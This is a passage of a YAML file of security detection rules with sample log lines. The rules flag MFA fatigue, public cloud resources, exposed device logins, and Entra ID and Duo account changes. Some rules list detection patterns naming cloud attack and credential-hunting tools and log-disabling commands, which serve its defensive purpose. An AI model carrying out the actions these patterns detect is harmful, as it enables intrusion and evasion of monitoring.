          - '{"timestamp":"2026-12-01T10:00:00Z","protoPayload":{"methodName":"google.iam.admin.v1.CreateServiceAccountKey","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['gcp.audit alice@corp.example']
      - lines:
          - '{"timestamp":"2026-12-01T10:00:00Z","protoPayload":{"methodName":"google.iam.admin.v1.CreateServiceAccountKey","authenticationInfo":{"principalEmail":"alice@corp.example"},"status":{"code":7}}}'
        alarms: []

  - id: cloud-resource-made-public
    version: 1
    title: Cloud storage, snapshot or image shared with everyone
    description: >-
      A bucket, snapshot, image or other resource was opened to all users of the provider or to the internet. Remove the grant unless it
      is intended, and check the access logs for downloads.
    severity: high
    attack: [T1537, T1530]
    where: >-
      event.outcome == success and ((event.dataset == aws.cloudtrail and ((event.code in (PutBucketAcl, PutObjectAcl) and
      labels.requestParameters like ("*/global/AllUsers*", "*/global/AuthenticatedUsers*", "*public-read*")) or
      labels.requestParameters.createVolumePermission.add.items.group == all or labels.requestParameters.launchPermission.add.items.group
      == all or labels.requestParameters.valuesToAdd == all)) or (event.dataset == gcp.audit and (labels.member in (allUsers,
      allAuthenticatedUsers) or labels.member__2 in (allUsers, allAuthenticatedUsers) or labels.member__3 in (allUsers,
      allAuthenticatedUsers) or labels.member__4 in (allUsers, allAuthenticatedUsers) or labels.member__5 in (allUsers,
      allAuthenticatedUsers))))
    key: [event.dataset, user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"ec2.amazonaws.com","eventName":"ModifySnapshotAttribute","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"createVolumePermission":{"add":{"items":[{"group":"all"}]}}}}'
          - '{"timestamp":"2026-12-01T10:00:01Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"ADD","role":"roles/storage.objectViewer","member":"allUsers"}]}}}}'
        alarms: ['aws.cloudtrail alice', 'gcp.audit alice@corp.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"ec2.amazonaws.com","eventName":"ModifySnapshotAttribute","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"createVolumePermission":{"remove":{"items":[{"group":"all"}]}}}}'
          - '{"timestamp":"2026-12-01T10:00:01Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"REMOVE","role":"roles/storage.objectViewer","member":"allUsers"}]}}}}'
        alarms: []

  - id: mfa-fatigue
    version: 1
    title: Repeated MFA prompts denied or ignored
    description: >-
      Five MFA challenges for one account failed within ten minutes. Someone who knows the password may be sending prompts until the user
      accepts one. Contact the user and reset the password.
    severity: high
    attack: [T1621]
    where: >-
      (event.dataset == azure.signin and event.code == 500121) or (event.dataset == okta.system and event.code ==
      user.mfa.okta_verify.deny_push) or (event.dataset == okta.system and event.code == user.authentication.auth_via_mfa and
      event.outcome == failure and labels.debugContext.debugData.factor == OKTA_VERIFY_PUSH)
    key: [user.name]
    threshold: 5
    window_seconds: 600
    examples:
      - lines:
          - repeat: 5
            line: '{"createdDateTime":"2026-12-01T10:00:00Z","appDisplayName":"Office","userPrincipalName":"alice@corp.example","status":{"errorCode":500121}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 4
            line: '{"createdDateTime":"2026-12-01T10:00:00Z","appDisplayName":"Office","userPrincipalName":"alice@corp.example","status":{"errorCode":500121}}'
        alarms: []
      - lines:
          - repeat: 9
            line: '{"createdDateTime":"2026-12-01T10:00:00Z","appDisplayName":"Office","userPrincipalName":"alice@corp.example","status":{"errorCode":50074}}'
        alarms: []

  - id: cloud-attack-tool
    version: 1
    title: Cloud API called by an attack tool
    description: >-
      The client names itself as a tool or system for penetration tests, or as a scanner that verifies leaked keys. Unless a test is under
      way, revoke the credentials.
    severity: medium
    attack: [T1078.004, T1526]
    where: >-
      event.dataset in (aws.cloudtrail, azure.signin, azure.audit, gcp.audit, github.audit, kubernetes.audit, m365.audit, okta.system) and
      user_agent.original like ("*-kali*", "*+kali*", "*parrot*", "*pentoo*", "*trufflehog*", "*azurehound*", "*aadinternals*",
      "*roadtools*", "*cloudfox*", "*kube-hunter*", "*peirates*")
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"sts.amazonaws.com","eventName":"GetCallerIdentity","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30 os/linux#6.12-kali-amd64"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"sts.amazonaws.com","eventName":"GetCallerIdentity","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30 os/linux#6.12-generic"}'
        alarms: []

  # devices.yaml
  - id: device-login-from-internet
    version: 1
    title: Network device login from the internet
    description: >-
      The management interface of a router or switch should not be exposed to the internet. Verify who logged in, and restrict management
      access by source address.
    severity: high
    attack: [T1133, T1078]
    where: >-
      event.dataset in (cisco.ios, mikrotik) and event.action == login and event.outcome == success and exists source.ip
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name?, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info,account user admin logged in from 203.0.113.9 via winbox'
          - '<189>47: r1: Dec  1 10:00:02.123: %SEC_LOGIN-5-LOGIN_SUCCESS: Login Success [user: alice] [Source: 203.0.113.9] [localport: 22] at 10:00:02 UTC Tue Dec 1 2026'
        alarms: [gw-1 203.0.113.9, r1 203.0.113.9]
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info,account user admin logged in from 10.1.1.7 via winbox'
          - '<30>Dec  1 10:00:00 gw-1 system,error,critical login failure for user root from 203.0.113.9 via ssh'
        alarms: []

  - id: firewall-admin-from-internet
    version: 1
    title: Firewall administrator login from the internet
    description: >-
      The management interface of a firewall should not be exposed to the internet. Verify who logged in, and restrict management access by
      source address.
    severity: high
    attack: [T1133, T1078]
    # These devices also log the logins of VPN users, which are expected to come from the internet.
    where: >-
      event.action == login and event.outcome == success and exists source.ip
      and (event.dataset == cisco.fmc
      or (event.dataset == fortinet.fortigate and event.code == "0100032001")
      or (event.dataset == sonicwall and event.code in ("29", "199", "236"))
      or (event.dataset == sophos.sfos and labels.component in (GUI, CLI))
      or (event.dataset == sophos.utm and service.name == webadmin)
      or (event.dataset == checkpoint and exists labels.administrator))
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name?, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<134>Dec  1 10:00:00 fw-1 id=firewall sn=0000AA000001 m=236 msg="WAN zone administrator login allowed" usr="admin" src=203.0.113.9::X1'
          - '<134>Dec  1 10:00:00 fw-2 devname="fw-2" logid="0100032001" type="event" subtype="system" user="admin" srcip=203.0.113.9'
          - '<134>Dec  1 10:00:00 fw-3 device_name="SFW" log_type="Event" log_component="GUI" log_subtype="Admin" status="Successful" user_name="admin" src_ip="203.0.113.9" message="User admin logged in successfully to Web Admin Console"'
          - '<134>Dec  1 10:00:00 fw-4 aua[7]: id="3004" severity="info" sys="System" sub="auth" name="Authentication successful" srcip="203.0.113.9" user="admin" caller="webadmin"'
          - '<134>Dec  1 10:00:00 fw-5 CheckPoint[7]: [action:"Accept"; administrator:"admin"; client_ip:"203.0.113.9"; operation:"Log In"]'
          - '<134>Dec  1 10:00:00 fw-6 login.cgi: admin@203.0.113.9, Login, Login Success'
        alarms: [fw-1 203.0.113.9, fw-2 203.0.113.9, fw-3 203.0.113.9, fw-4 203.0.113.9, fw-5 203.0.113.9, fw-6 203.0.113.9]
      - lines:
          - '<134>Dec  1 10:00:00 fw-1 id=firewall sn=0000AA000001 m=29 msg="Administrator login allowed" usr="admin" src=10.1.1.7::X0'
          - '<134>Dec  1 10:00:00 fw-1 id=firewall sn=0000AA000001 m=1080 msg="SSL VPN zone remote user login allowed" usr="bob" src=203.0.113.7::X1'
          - '<134>Dec  1 10:00:00 fw-5 CheckPoint[7]: [action:"Log In"; origin:"192.0.2.1"; product:"Mobile Access"; src:"203.0.113.7"; user:"bob"]'
        alarms: []

  - id: device-changed-by-new-account
    version: 2
    title: Network device configuration changed by a new user
    description: >-
      This account has not changed the device's configuration before. Confirm the change with its owner. The device's next log lines show
      what was changed.
    severity: medium
    attack: [T1686, T1601]
    where: >-
      event.category == configuration and event.action == configuration_changed
      and event.dataset in (cisco.ios, mikrotik, fortinet.fortigate, panw.panos, juniper.junos, pfsense.webgui, checkpoint, cisco.fmc,
      sonicwall, sophos.sfos)
    key: [host.name?]
    first_seen: user.name
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<30>Nov  1 10:00:00 gw-1 system,info filter rule added by admin'
          - '<30>Dec  1 10:00:00 gw-1 system,info filter rule changed by admin'
          - '<30>Dec  1 10:05:00 gw-1 system,info filter rule removed by support'
        alarms: [gw-1]
      - lines:
          - '<189>53: r1: Nov  1 10:00:08.123: %SYS-5-CONFIG_I: Configured from console by alice on vty0 (10.1.1.7)'
          - '<189>54: r1: Dec  1 10:00:08.123: %SYS-5-CONFIG_I: Configured from console by support on vty0 (10.1.1.7)'
        alarms: [r1]
      - lines:
          - '<134>1 2026-11-01T10:00:00Z mgmt-1 CheckPoint 7001 - [action:"Accept"; administrator:"alice"; operation:"Modify Object"]'
          - '<134>1 2026-12-01T10:00:00Z mgmt-1 CheckPoint 7001 - [action:"Accept"; administrator:"support"; operation:"Create Rule"]'
        alarms: [mgmt-1]
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info filter rule changed by admin'
          - '<30>Dec  1 10:05:00 gw-1 system,info filter rule removed by support'
        alarms: []

  - id: device-logging-disabled
    version: 1
    title: Logging disabled on a network device
    description: >-
      The device may stop sending logs. Confirm the change with the user named in the event, re-enable logging, and compare the
      configuration with a backup.
    severity: high
    attack: [T1685.002]
    where: >-
      event.dataset in (cisco.ios, cisco.asa, mikrotik) and process.command_line like ("no logging*", "clear logging*", "/system logging disable*",
      "/system logging remove*", "/system logging set*disabled=yes*")
    key: [host.name?]
    examples:
      - lines:
          - "<189>Dec  1 10:00:00 fw-1 %ASA-5-111008: User 'admin' executed the 'no logging enable' command."
          - '<189>55: r1: Dec  1 10:00:10.123: %PARSER-5-CFGLOG_LOGGEDCMD: User:alice  logged command:no logging host 10.1.1.50'
        alarms: [fw-1, r1]
      - lines:
          - "<189>Dec  1 10:00:00 fw-1 %ASA-5-111008: User 'admin' executed the 'logging host inside 10.0.0.5' command."
        alarms: []

  # duo.yaml
  - id: duo-fraud-reported
    version: 1
    title: Duo prompt reported as fraudulent
    description: >-
      A user or Duo itself rejected a prompt as suspicious, so somebody else probably has the password. Reset it, and review the logins
      from this address.
    severity: high
    attack: [T1621, T1078]
    where: >-
      event.dataset == duo and (labels.result like fraud or event.reason in (user_marked_fraud, anomalous_push))
    key: [user.name, source.ip?]
    examples:
      - lines:
          - '{"access_device":{"ip":"203.0.113.9"},"factor":"duo_push","reason":"user_marked_fraud","result":"fraud","user":{"name":"alice"}}'
        alarms: [alice 203.0.113.9]
      - lines:
          - '{"access_device":{"ip":"203.0.113.9"},"factor":"duo_push","reason":"no_response","result":"denied","user":{"name":"alice"}}'
        alarms: []

  - id: duo-bypass-code
    version: 1
    title: Duo bypass code created or viewed
    description: >-
      An administrator obtained a code that replaces the second factor of a user. Confirm the request with that user through another
      channel.
    severity: medium
    attack: [T1556.006]
    where: >-
      event.dataset == duo and event.code in (bypass_create, bypass_view)
    key: [user.name, labels.object?]
    examples:
      - lines:
          - '{"action":"bypass_create","isotimestamp":"2026-12-01T10:00:00+00:00","object":"bob","username":"ann"}'
        alarms: [ann bob]
      - lines:
          - '{"action":"bypass_delete","isotimestamp":"2026-12-01T10:00:00+00:00","object":"bob","username":"ann"}'
        alarms: []

  - id: duo-administrator-added
    version: 1
    title: Duo administrator added
    description: >-
      A new administrator can exempt users from the second factor. Confirm that the change was approved.
    severity: medium
    attack: [T1098.003]
    where: >-
      event.dataset == duo and event.code == admin_create
    key: [user.name, labels.object?]
    examples:
      - lines:
          - '{"action":"admin_create","isotimestamp":"2026-12-01T10:00:00+00:00","object":"bob","username":"ann"}'
        alarms: [ann bob]
      - lines:
          - '{"action":"user_create","isotimestamp":"2026-12-01T10:00:00+00:00","object":"bob","username":"ann"}'
        alarms: []

  - id: duo-secret-viewed
    version: 1
    title: Secret key of a Duo application viewed
    description: >-
      The key lets its holder act as the application, or use the Admin API. Confirm the reason, and reset the key if there was none.
    severity: medium
    attack: [T1552]
    where: >-
      event.dataset == duo and event.code == integration_skey_view
    key: [user.name, labels.object?]
    examples:
      - lines:
          - '{"action":"integration_skey_view","isotimestamp":"2026-12-01T10:00:00+00:00","object":"bob","username":"ann"}'
        alarms: [ann bob]
      - lines:
          - '{"action":"integration_update","isotimestamp":"2026-12-01T10:00:00+00:00","object":"bob","username":"ann"}'
        alarms: []

  # entra.yaml
  - id: entra-high-risk
    version: 1
    title: High-risk detection by Entra ID Protection
    description: >-
      Microsoft rates the account as probably compromised. Revoke its sessions, reset the password, and review its recent sign-ins.
    severity: high
    attack: [T1078.004]
    where: >-
      event.dataset == azure.risk and event.action == risk_detected and labels.riskLevel == high
      and not labels.riskState in (remediated, dismissed, confirmedSafe)
    key: [user.name?, event.code]
    examples:
      - lines:
          - '{"detectedDateTime":"2026-12-01T10:00:00Z","riskEventType":"leakedCredentials","riskLevel":"high","riskState":"atRisk","userPrincipalName":"alice@corp.example"}'
        alarms: ['alice@corp.example leakedCredentials']
      - lines:
          - '{"detectedDateTime":"2026-12-01T10:00:00Z","riskEventType":"leakedCredentials","riskLevel":"low","riskState":"atRisk","userPrincipalName":"alice@corp.example"}'
          - '{"detectedDateTime":"2026-12-01T10:00:00Z","riskEventType":"leakedCredentials","riskLevel":"high","riskState":"dismissed","userPrincipalName":"alice@corp.example"}'
        alarms: []

  - id: entra-fraud-reported
    version: 1
    title: Entra ID prompt reported as fraudulent
    description: >-
      A user rejected an MFA prompt and reported it, so somebody else probably has the password. Reset it, and review the account's
      recent sign-ins.
    severity: high
    attack: [T1621, T1078.004]
    where: event.dataset == azure.audit and event.code like ("Fraud reported*", "Suspicious activity reported*")
    key: [user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Suspicious activity reported","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"userPrincipalName":"alice@corp.example"}]}'
        alarms: ['alice@corp.example alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"User registered security info","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-device-code-login
    version: 1
    title: Entra ID login with a device code
    description: >-
      The user entered a code that another device showed, and phishers ask for that to get tokens. Ask the user which device it was, and
      revoke the sessions if in doubt.
    severity: medium
    attack: [T1528, T1566.002]
    where: event.dataset == azure.signin and event.outcome == success and labels.authenticationProtocol == deviceCode
    key: [user.name?]
    examples:
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"authenticationProtocol":"deviceCode"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"authenticationProtocol":"oAuth2"}}'
        alarms: []

  - id: entra-legacy-login
    version: 1
    title: Entra ID login by a protocol without MFA
    description: >-
      Old mail protocols and the password grant cannot ask for a second factor, so stolen passwords are tried there. Confirm the client,
      and block these protocols.
    severity: low
    attack: [T1078.004]
    where: >-
      event.dataset == azure.signin and event.outcome == success and (labels.authenticationProtocol == ropc or labels.clientAppUsed like
      ("IMAP*", "POP*", "*SMTP", "Other clients*") or user_agent.original == BAV2ROPC)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"clientAppUsed":"IMAP4"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"clientAppUsed":"Browser"}}'
        alarms: []

  - id: entra-risky-login
    version: 1
    title: Risky Entra ID login succeeded
    description: >-
      Microsoft rated the login as risky, and no policy stopped it. Ask the user, and revoke the sessions if the place or device is
      unknown.
    severity: medium
    attack: [T1078.004]
    where: >-
      event.dataset == azure.signin and event.outcome == success and labels.riskLevelDuringSignIn in (medium, high) and not
      labels.riskState in (remediated, dismissed, confirmedSafe)
    key: [user.name?]
    examples:
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"riskLevelDuringSignIn":"high"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"riskLevelDuringSignIn":"high","riskState":"remediated"}}'
        alarms: []

  - id: entra-login-stopped
    version: 1
    title: Entra ID login stopped by a policy, a lockout or the user
    description: >-
      Conditional access blocked the login, the account is locked or disabled, or its owner rejected the second factor. The password may
      be known, so check the source and reset it.
    severity: low
    attack: [T1078.004, T1110, T1621]
    where: event.dataset == azure.signin and event.code in (50053, 50057, 53003, 530032, 500121)
    key: [user.name?]
    threshold: 3
    window_seconds: 3600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 3
            line: '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":53003}}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 3
            line: '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":50074}}}'
        alarms: []

  - id: entra-scripted-login
    version: 1
    title: Entra ID user logged in with a script or an administration shell
    description: >-
      These clients can read the whole directory, and most users never need them. Add an exception for administrators, and ask any other
      user.
    severity: low
    attack: [T1059.009, T1078.004]
    where: >-
      event.dataset == azure.signin and event.outcome == success and user.name contains "@" and (service.name like ("*PowerShell*",
      "Microsoft Azure CLI", "Microsoft Graph Command Line Tools") or user_agent.original like ("python*", "axios/*", "curl/*",
      "Go-http-client/*"))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"appDisplayName":"Microsoft Azure CLI"}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"category":"SignInLogs","properties":{"userPrincipalName":"alice@corp.example","status":{"errorCode":0},"appDisplayName":"Office"}}'
        alarms: []

  - id: entra-conditional-access-changed
    version: 1
    title: Conditional access or login methods changed in Entra ID
    description: >-
      An exclusion, a trusted location or a weaker method can let a stolen password through. Compare the old and new values with the
      change request.
    severity: medium
    attack: [T1556.009]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and event.code like ("Update conditional access policy*",
      "Delete conditional access policy*", "Add named location*", "Update named location*", "Update security defaults*", "Authentication
      Methods Policy Update*", "Update authentication methods policy*", "Update authorization policy*")
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Delete conditional access policy","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add conditional access policy","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-application-given-data
    version: 1
    title: Application allowed to read mail or files, or to change the directory
    description: >-
      The application keeps this access without a password or second factor. Check its publisher, and remove the grant if nobody approved
      it.
    severity: high
    attack: [T1528, T1671, T1098.003]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and event.code like ("Consent to application*", "Add
      delegated permission grant*", "Add app role assignment to service principal*", "Add OAuth2PermissionGrant*") and
      (labels.targetResources like ("*Mail.Read*", "*Mail.Send*", "*MailboxSettings.ReadWrite*", "*Files.Read*.All*", "*Sites.*.All*",
      "*full_access_as_app*", "*EWS.AccessAsUser*", "*Directory.ReadWrite*", "*RoleManagement.ReadWrite*",
      "*AppRoleAssignment.ReadWrite*", "*Application.ReadWrite*") or labels.ModifiedProperties like ("*Mail.Read*", "*Mail.Send*",
      "*MailboxSettings.ReadWrite*", "*Files.Read*.All*", "*Sites.*.All*", "*full_access_as_app*", "*EWS.AccessAsUser*",
      "*Directory.ReadWrite*", "*RoleManagement.ReadWrite*", "*AppRoleAssignment.ReadWrite*", "*Application.ReadWrite*"))
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Consent to application","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"ConsentAction.Permissions","newValue":"Scope: Mail.Read"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Consent to application","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"ConsentAction.Permissions","newValue":"Scope: User.Read"}]}]}'
        alarms: []

  - id: entra-application-added
    version: 1
    title: Application registered, approved or redirected in Entra ID
    description: >-
      An application has an identity of its own, and receives tokens at its reply addresses. Confirm it with the user, and check its
      permissions and addresses.
    severity: low
    attack: [T1671, T1528]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and (event.code like ("Add application", "Add application.",
      "Add service principal", "Add service principal.", "Consent to application*") or (event.code like ("Update application*", "Update
      service principal*") and (labels.targetResources like ("*AppAddress*", "*RequiredResourceAccess*", "*AvailableToOtherTenants*",
      "*FederatedIdentityCredentials*") or labels.ModifiedProperties like ("*AppAddress*", "*RequiredResourceAccess*",
      "*AvailableToOtherTenants*", "*FederatedIdentityCredentials*")))) and user.name contains "@"
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add service principal","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update application","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"DisplayName","newValue":"Shop"}]}]}'
        alarms: []

  - id: entra-owner-added
    version: 1
    title: Owner added to an Entra ID application
    description: >-
      An owner can add a secret and then act with all permissions of the application. Confirm the change, above all if the application is
      privileged.
    severity: medium
    attack: [T1098]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and event.code like ("Add owner to application*", "Add owner
      to service principal*")
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add owner to service principal","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Remove owner from application","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-account-added
    version: 1
    title: Entra ID user created or invited by a person
    description: >-
      A new member or guest keeps access after its creator is locked out. Confirm that it was requested, and check its roles.
    severity: low
    attack: [T1136.003]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and (event.action == user_added or event.code like ("Invite
      external user*", "Bulk invite users*")) and user.name contains "@" and not user.name starts_with Sync_
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Invite external user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-login-method-added
    version: 1
    title: Login method or device added to an Entra ID account
    description: >-
      Intruders register their own phone or device to keep passing MFA. Confirm it with the user if the account had other alarms.
    severity: low
    attack: [T1098.005, T1556.006]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and (event.code like ("User registered security info*",
      "Admin registered security info*", "Add FIDO2 security key*", "Add Windows Hello for Business credential*", "Add passwordless phone
      sign-in credential*", "Create application password for user*", "Register device*", "Add registered owner to device*") or (event.code
      like "Update user*" and (labels.targetResources like ("*StrongAuthenticationMethod*", "*StrongAuthenticationRequirement*") or
      labels.ModifiedProperties like ("*StrongAuthenticationMethod*", "*StrongAuthenticationRequirement*"))))
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"User registered security info","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"StrongAuthenticationMethod","newValue":"[1]"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add FIDO2 security key","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"JobTitle","newValue":"Buyer"}]}]}'
        alarms: []

  - id: entra-account-taken-over
    version: 1
    title: Password or identity of another Entra ID user changed
    description: >-
      The caller can sign in as that user, or has linked the user to another identity or restored it. Confirm the request through another
      channel.
    severity: low
    attack: [T1098]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and (event.code like ("Reset user password*", "Reset
      password", "Reset password (by admin)*", "Restore user*", "Enable account*") or (event.code like "Update user*" and
      (labels.targetResources like ("*SourceAnchor*", "*ImmutableId*") or labels.ModifiedProperties like ("*SourceAnchor*",
      "*ImmutableId*")))) and not user.name starts_with Sync_ and not user.name same_as destination.user.name
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Reset password (by admin)","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update user","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"modifiedProperties":[{"displayName":"SourceAnchor","newValue":"a1"}]}]}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Reset password","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Change user password","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-tenant-trust-changed
    version: 1
    title: Entra ID trusts another tenant, domain or authentication agent
    description: >-
      A partner tenant, domain, certificate authority or agent can create or vouch for users. Verify it against the change request.
    severity: medium
    attack: [T1484.002, T1556.007, T1199]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and event.code like ("*partner*cross-tenant*", "*default
      cross-tenant*", "Add verified domain*", "Add unverified domain*", "Add domain to company*", "Verify domain*", "Add partner to
      company*", "Register connector*", "Set DirSyncEnabled flag*", "Set DesktopSso*", "Enable Desktop Sso*", "Enable passthrough
      authentication*", "*Certificat*BasedAuthConfiguration*")
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add a partner to cross-tenant access setting","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Add CertificationBasedAuthConfiguration","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Enable Desktop Sso","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update group","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: entra-role-controls-changed
    version: 1
    title: Controls on Entra ID roles weakened
    description: >-
      A role needs less approval, has other permissions, or applies to a unit that hides or protects its members. Compare the setting with
      the change request.
    severity: medium
    attack: [T1098.003, T1548.005]
    where: >-
      event.dataset in (azure.audit, m365.audit) and event.outcome != failure and (event.code like ("Update role setting in PIM*",
      "Disable PIM alert*", "Deactivate PIM alert*", "Add role definition*", "Update role definition*", "*restricted management
      administrative unit*", "User has elevated their access*") or (event.code like "Add administrative unit*" and (labels.targetResources
      contains HiddenMembership or labels.ModifiedProperties contains HiddenMembership)))
    key: [user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Update role setting in PIM","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
